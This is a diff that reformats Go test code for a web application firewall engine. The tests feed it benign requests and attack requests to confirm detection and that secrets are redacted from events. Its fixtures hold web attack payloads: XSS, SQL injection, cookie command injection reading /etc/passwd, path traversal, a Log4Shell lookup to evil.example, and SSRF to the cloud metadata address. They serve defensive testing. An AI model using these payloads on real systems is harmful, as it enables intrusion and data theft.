@@ -54,9 +54,13 @@ func (s testRequest) input(mode fleet.Mode) waf.Input {
 		h.Set(k, v)
 	}
 	r := request.Parse(request.Input{
-		Method: s.method, Scheme: "https", Proto: "HTTP/1.1", Host: "shop.example.com", URI: s.uri, Header: h, Body: []byte(s.body),
+		Method: s.method, Scheme: "https", Proto: "HTTP/1.1", Host: "shop.example.com", URI: s.uri, Header: h,
+		Body: []byte(s.body),
 	}, request.Limits{})
-	return waf.Input{Tenant: "acme", Host: "shop.example.com", Mode: mode, Request: r, ClientAddr: netip.MustParseAddrPort("192.0.2.7:4711")}
+	return waf.Input{
+		Tenant: "acme", Host: "shop.example.com", Mode: mode, Request: r,
+		ClientAddr: netip.MustParseAddrPort("192.0.2.7:4711"),
+	}
 }
 
 const form = "application/x-www-form-urlencoded"
@@ -106,19 +110,28 @@ func TestInspect_ArgumentLimit(t *testing.T) {
 		sent  testRequest
 		block bool
 	}{
-		"a query":          {testRequest{uri: "/?" + many}, true},
-		"a form":           {testRequest{method: "POST", uri: "/", contentType: form, body: many}, true},
-		"both":             {testRequest{method: "POST", uri: "/?" + many, contentType: form, body: many}, true},
-		"query, with json": {testRequest{method: "POST", uri: "/?" + many, contentType: "application/json", body: `{"a":1}`}, true},
-		"long list":        {testRequest{method: "POST", uri: "/", contentType: "application/json", body: "[" + strings.Repeat("1,", 1100) + "1]"}, false},
-		"large form":       {testRequest{method: "POST", uri: "/", contentType: form, body: strings.Repeat("a=1&", 900)}, false},
+		"a query": {testRequest{uri: "/?" + many}, true},
+		"a form":  {testRequest{method: "POST", uri: "/", contentType: form, body: many}, true},
+		"both":    {testRequest{method: "POST", uri: "/?" + many, contentType: form, body: many}, true},
+		"query, with json": {
+			testRequest{method: "POST", uri: "/?" + many, contentType: "application/json", body: `{"a":1}`}, true,
+		},
+		"long list": {
+			testRequest{
+				method: "POST", uri: "/", contentType: "application/json", body: "[" + strings.Repeat("1,", 1100) + "1]",
+			}, false,
+		},
+		"large form": {
+			testRequest{method: "POST", uri: "/", contentType: form, body: strings.Repeat("a=1&", 900)}, false,
+		},
 	} {
 		t.Run(name, func(t *testing.T) {
 			d := e.Inspect(t.Context(), test.sent.input(fleet.ModeBlock))
 			if d.Block != test.block || d.EngineError != nil {
 				t.Fatalf("block %t, want %t: %v, %v", d.Block, test.block, types(d), d.EngineError)
 			}
-			if test.block && (len(d.Events) != 1 || len(d.Events[0].Rules) != 1 || !strings.HasPrefix(d.Events[0].Rules[0].Message, "Too many arguments")) {
+			if test.block && (len(d.Events) != 1 || len(d.Events[0].Rules) != 1 ||
+				!strings.HasPrefix(d.Events[0].Rules[0].Message, "Too many arguments")) {
 				t.Errorf("got events %+v, want one for the argument limit", d.Events)
 			}
 		})
@@ -187,14 +200,23 @@ func TestEvent_Fields(t *testing.T) {
 func TestInspect_BenignRequests(t *testing.T) {
 	multipart := "--b\r\nContent-Disposition: form-data; name=\"doc\"; filename=\"report.pdf\"\r\nContent-Type: application/pdf\r\n\r\n%PDF\r\n--b--\r\n"
 	for name, s := range map[string]testRequest{
-		"page":                {uri: "/blogs/123/index.php?q=hello+world&page=2"},
-		"json post":           {method: "POST", uri: "/api/v1/orders", contentType: "application/json", body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}],"note":"leave at the door"}`},
-		"login":               {method: "POST", uri: "/login", contentType: form, body: "user=bob&password=S3cr%26t%21&token=eyJhbGciOi"},
-		"upload":              {method: "POST", uri: "/upload", contentType: "multipart/form-data; boundary=b", body: multipart},
-		"api delete":          {method: "DELETE", uri: "/api/v1/orders/7"},
-		"beacon":              {method: "POST", uri: "/beacon", contentType: "text/plain", body: `{"event":"click","x":12}`},
-		"with a referer":      {uri: "/", headers: map[string]string{"Referer": "https://www.example.org/search?q=shirts"}},
-		"with a session":      {uri: "/", headers: map[string]string{"Cookie": "SID=8f14e45fceea167a5a36dedd4bea2543; theme=dark"}},
+		"page": {uri: "/blogs/123/index.php?q=hello+world&page=2"},
+		"json post": {
+			method: "POST", uri: "/api/v1/orders", contentType: "application/json",
+			body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}],"note":"leave at the door"}`,
+		},
+		"login": {
+			method: "POST", uri: "/login", contentType: form, body: "user=bob&password=S3cr%26t%21&token=eyJhbGciOi",
+		},
+		"upload": {
+			method: "POST", uri: "/upload", contentType: "multipart/form-data; boundary=b", body: multipart,
+		},
+		"api delete":     {method: "DELETE", uri: "/api/v1/orders/7"},
+		"beacon":         {method: "POST", uri: "/beacon", contentType: "text/plain", body: `{"event":"click","x":12}`},
+		"with a referer": {uri: "/", headers: map[string]string{"Referer": "https://www.example.org/search?q=shirts"}},
+		"with a session": {
+			uri: "/", headers: map[string]string{"Cookie": "SID=8f14e45fceea167a5a36dedd4bea2543; theme=dark"},
+		},
 		"with a bearer token": {uri: "/", headers: map[string]string{"Authorization": "Bearer eyJhbGciOiJIUzI1NiJ9.e30.abc"}},
 	} {
 		d := newEngine(t).Inspect(t.Context(), s.input(fleet.ModeBlock))
@@ -210,16 +232,41 @@ func TestInspect_AttackTypesAndPoints(t *testing.T) {
 		kind  fleet.AttackType
 		point string
 	}{
-		"xss in a form":                {testRequest{method: "POST", uri: "/", contentType: form, body: "c=" + url.QueryEscape("<script>alert(1)</script>")}, fleet.AttackXSS, "post.form_urlencoded.c"},
-		"sqli in json":                 {testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":{"b":["x","1' or '1'='1"]}}`}, fleet.AttackSQLi, "post.json_doc.hash.a.hash.b.array.1"},
-		"sqli in json labeled as text": {testRequest{method: "POST", uri: "/", contentType: "text/plain", body: `{"a":"1' or '1'='1' -- "}`}, fleet.AttackSQLi, "post.json_doc.hash.a"},
-		"command in a cookie":          {testRequest{uri: "/", headers: map[string]string{"Cookie": "lang=;cat /etc/passwd; x=$(cat /etc/passwd)"}}, fleet.AttackPTrav, ""},
-		"path traversal":               {testRequest{uri: "/?file=../../../../etc/passwd"}, fleet.AttackPTrav, "get.file"},
-		"path traversal in the path":   {testRequest{uri: "/static/..%2f..%2f..%2fetc/passwd"}, fleet.AttackPTrav, "uri"},
-		"log4shell in a header":        {testRequest{uri: "/", headers: map[string]string{"X-Api-Version": "${jndi:ldap://evil.example/a}"}}, fleet.AttackRCE, "header.X-API-VERSION"},
-		"scanner":                      {testRequest{uri: "/", headers: map[string]string{"User-Agent": "sqlmap/1.5"}}, fleet.AttackScanner, "header.USER-AGENT"},
-		"ssrf":                         {testRequest{uri: "/?u=http://169.254.169.254/latest/meta-data/"}, fleet.AttackSSRF, "get.u"},
-		"broken json":                  {testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":`}, fleet.AttackProtocol, ""},
+		"xss in a form": {
+			testRequest{
+				method: "POST", uri: "/", contentType: form, body: "c=" + url.QueryEscape("<script>alert(1)</script>"),
+			}, fleet.AttackXSS, "post.form_urlencoded.c",
+		},
+		"sqli in json": {
+			testRequest{
+				method: "POST", uri: "/", contentType: "application/json", body: `{"a":{"b":["x","1' or '1'='1"]}}`,
+			}, fleet.AttackSQLi, "post.json_doc.hash.a.hash.b.array.1",
+		},
+		"sqli in json labeled as text": {
+			testRequest{method: "POST", uri: "/", contentType: "text/plain", body: `{"a":"1' or '1'='1' -- "}`},
+			fleet.AttackSQLi, "post.json_doc.hash.a",
+		},
+		"command in a cookie": {
+			testRequest{uri: "/", headers: map[string]string{"Cookie": "lang=;cat /etc/passwd; x=$(cat /etc/passwd)"}},
+			fleet.AttackPTrav, "",
+		},
+		"path traversal":             {testRequest{uri: "/?file=../../../../etc/passwd"}, fleet.AttackPTrav, "get.file"},
+		"path traversal in the path": {testRequest{uri: "/static/..%2f..%2f..%2fetc/passwd"}, fleet.AttackPTrav, "uri"},
+		"log4shell in a header": {
+			testRequest{uri: "/", headers: map[string]string{"X-Api-Version": "${jndi:ldap://evil.example/a}"}},
+			fleet.AttackRCE, "header.X-API-VERSION",
+		},
+		"scanner": {
+			testRequest{uri: "/", headers: map[string]string{"User-Agent": "sqlmap/1.5"}},
+			fleet.AttackScanner,
+			"header.USER-AGENT",
+		},
+		"ssrf": {
+			testRequest{uri: "/?u=http://169.254.169.254/latest/meta-data/"}, fleet.AttackSSRF, "get.u",
+		},
+		"broken json": {
+			testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":`}, fleet.AttackProtocol, "",
+		},
 	} {
 		t.Run(name, func(t *testing.T) {
 			d := newEngine(t).Inspect(t.Context(), test.sent.input(fleet.ModeBlock))
@@ -251,14 +298,17 @@ func tenantRules(t *testing.T, specs ...fleet.RuleSpec) *rules.Set {
 }
 
 func TestInspect_TenantRules(t *testing.T) {
-	own := fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `forbidden-\d+`, AttackType: fleet.AttackCustom, Comment: "no such thing"}
+	own := fleet.RuleSpec{
+		Kind: fleet.RuleRegex, Pattern: `forbidden-\d+`, AttackType: fleet.AttackCustom, Comment: "no such thing",
+	}
 	in := testRequest{uri: "/?a=forbidden-7"}.input(fleet.ModeBlock)
 	in.Rules = tenantRules(t, own)
 	d := newEngine(t).Inspect(t.Context(), in)
 	if !d.Block || !d.Malicious || len(d.Events) != 1 {
 		t.Fatalf("got %+v, want a blocked attack", d)
 	}
-	if diff := cmp.Diff([]fleet.MatchedRule{{ID: "r1", Message: "no such thing", Severity: "critical"}}, d.Events[0].Rules); diff != "" {
+	if diff := cmp.Diff([]fleet.MatchedRule{{ID: "r1", Message: "no such thing", Severity: "critical"}},
+		d.Events[0].Rules); diff != "" {
 		t.Error(diff)
 	}
 
@@ -274,7 +324,9 @@ func TestEvent_ContainsNoSecret(t *testing.T) {
 	const password, token, session = "hunter2&Geheim", "tok-9f8e7d6c", "sess4242abcd"
 	attack := url.QueryEscape("' OR 1=1--")
 	secrets := url.Values{"password": {password}, "token": {token}}.Encode()
-	quoted, err := json.Marshal(map[string]string{"q": "' OR 1=1--", "password": password, "token": token, "again": "my " + password})
+	quoted, err := json.Marshal(map[string]string{
+		"q": "' OR 1=1--", "password": password, "token": token, "again": "my " + password,
+	})
 	if err != nil {
 		t.Fatal(err)
 	}
@@ -282,21 +334,34 @@ func TestEvent_ContainsNoSecret(t *testing.T) {
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `(?s).*`, Point: fleet.Point{{"post"}}, AttackType: fleet.AttackXSS},
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `(?s).*`, Point: fleet.Point{{"uri"}}, AttackType: fleet.AttackRCE},
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `hunte`, AttackType: fleet.AttackSSI},
-		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `.*`, Point: fleet.Point{{"header", "COOKIE"}}, AttackType: fleet.AttackSSTI},
-		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `unter`, Point: fleet.Point{{"header", "REFERER"}}, AttackType: fleet.AttackRedir},
+		fleet.RuleSpec{
+			Kind: fleet.RuleRegex, Pattern: `.*`, Point: fleet.Point{{"header", "COOKIE"}}, AttackType: fleet.AttackSSTI,
+		},
+		fleet.RuleSpec{
+			Kind: fleet.RuleRegex, Pattern: `unter`, Point: fleet.Point{{"header", "REFERER"}}, AttackType: fleet.AttackRedir,
+		},
 	)
 	for name, s := range map[string]testRequest{
-		"query":     {uri: "/reset/" + url.PathEscape(password) + "?q=" + attack + "&" + secrets},
-		"form":      {method: "POST", uri: "/x?copy=" + url.QueryEscape(password), contentType: form, body: "q=" + attack + "&" + secrets},
-		"json":      {method: "POST", uri: "/", contentType: "application/json", body: string(quoted)},
-		"broken":    {method: "POST", uri: "/?q=" + attack, contentType: "application/json", body: string(quoted[:len(quoted)-1])},
+		"query": {uri: "/reset/" + url.PathEscape(password) + "?q=" + attack + "&" + secrets},
+		"form": {
+			method: "POST", uri: "/x?copy=" + url.QueryEscape(password), contentType: form,
+			body: "q=" + attack + "&" + secrets,
+		},
+		"json": {method: "POST", uri: "/", contentType: "application/json", body: string(quoted)},
+		"broken": {
+			method: "POST", uri: "/?q=" + attack, contentType: "application/json", body: string(quoted[:len(quoted)-1]),
+		},
 		"as text":   {method: "POST", uri: "/?q=" + attack, contentType: "text/plain", body: string(quoted)},
 		"in secret": {uri: "/?password=" + url.QueryEscape(password+"' OR 1=1--") + "&token=" + token},
 		"multipart": {
 			method: "POST", uri: "/?q=" + attack, contentType: "multipart/form-data; boundary=b",
-			body: "--b\r\nContent-Disposition: form-data; name=\"password\"\r\n\r\n" + password + "\r\n--b\r\nContent-Disposition: form-data; name=\"token\"\r\n\r\n" + token + "\r\n--b--\r\n",
+			body: "--b\r\nContent-Disposition: form-data; name=\"password\"\r\n\r\n" + password +
+				"\r\n--b\r\nContent-Disposition: form-data; name=\"token\"\r\n\r\n" + token + "\r\n--b--\r\n",
 		},
-		"smuggled": {uri: "/?q=" + attack + "&" + secrets, headers: map[string]string{"User-Agent": "sqlmap " + password, "X-Note": "' OR 1=1-- " + token}},
+		"smuggled": {
+			uri:     "/?q=" + attack + "&" + secrets,
+			headers: map[string]string{"User-Agent": "sqlmap " + password, "X-Note": "' OR 1=1-- " + token},
+		},
 	} {
 		t.Run(name, func(t *testing.T) {
 			if s.headers == nil {
@@ -330,7 +395,10 @@ func TestEvent_ContainsNoSecret(t *testing.T) {
 }
 
 func TestEvent_RuleMessagesAreStatic(t *testing.T) {
-	d := newEngine(t).Inspect(t.Context(), testRequest{uri: "/?q=" + url.QueryEscape("' OR 1=1--"), headers: map[string]string{"Proxy": "evil-value", "X-Http-Method": "evil-value"}}.input(fleet.ModeBlock))
+	d := newEngine(t).Inspect(t.Context(), testRequest{
+		uri:     "/?q=" + url.QueryEscape("' OR 1=1--"),
+		headers: map[string]string{"Proxy": "evil-value", "X-Http-Method": "evil-value"},
+	}.input(fleet.ModeBlock))
 	found := false
 	for _, e := range d.Events {
 		for _, r := range e.Rules {
@@ -347,10 +415,16 @@ func TestEvent_RuleMessagesAreStatic(t *testing.T) {
 
 func TestInspect_LargeBody(t *testing.T) {
 	big := `{"a":"` + strings.Repeat("lorem ipsum ", 20_000) + `"}`
-	if d := newEngine(t).Inspect(t.Context(), testRequest{method: "POST", uri: "/", contentType: "application/json", body: big}.input(fleet.ModeBlock)); d.Malicious || d.EngineError != nil {
+	if d := newEngine(t).Inspect(t.Context(),
+		testRequest{
+			method: "POST", uri: "/", contentType: "application/json", body: big,
+		}.input(fleet.ModeBlock)); d.Malicious || d.EngineError != nil {
 		t.Errorf("large benign body: got %+v, want no finding", d)
 	}
-	attack := testRequest{method: "POST", uri: "/", contentType: form, body: "q=" + url.QueryEscape("' OR 1=1--") + "&a=" + strings.Repeat("x", 200_000)}
+	attack := testRequest{
+		method: "POST", uri: "/", contentType: form,
+		body: "q=" + url.QueryEscape("' OR 1=1--") + "&a=" + strings.Repeat("x", 200_000),
+	}
 	if d := newEngine(t).Inspect(t.Context(), attack.input(fleet.ModeBlock)); !d.Block {
 		t.Errorf("attack before the limit: got %+v, want it blocked", d)
 	}
@@ -393,7 +467,8 @@ func TestInspect_FailPolicyUnderOverload(t *testing.T) {
 		in := sqli.input(tc.mode)
 		in.FailPolicy, in.Overload = tc.policy, tc.cause
 		d := newEngine(t).Inspect(t.Context(), in)
-		if d.Block != tc.block || d.Malicious || !errors.Is(d.EngineError, tc.cause) || d.OverQuota != errors.Is(tc.cause, admission.ErrOverQuota) {
+		if d.Block != tc.block || d.Malicious || !errors.Is(d.EngineError, tc.cause) ||
+			d.OverQuota != errors.Is(tc.cause, admission.ErrOverQuota) {
 			t.Errorf("%s: got %+v, want block %t without inspection", name, d, tc.block)
 		}
 	}
@@ -410,8 +485,11 @@ func TestNewEngine_RejectsInvalidOptions(t *testing.T) {
 func BenchmarkInspect(b *testing.B) {
 	e := newEngine(b)
 	for name, s := range map[string]testRequest{
-		"get":    {uri: "/blogs/123/index.php?q=hello+world&page=2"},
-		"json":   {method: "POST", uri: "/", contentType: "application/json", body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}]}`},
+		"get": {uri: "/blogs/123/index.php?q=hello+world&page=2"},
+		"json": {
+			method: "POST", uri: "/", contentType: "application/json",
+			body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}]}`,
+		},
 		"attack": sqli,
 	} {
 		b.Run(name, func(b *testing.B) {
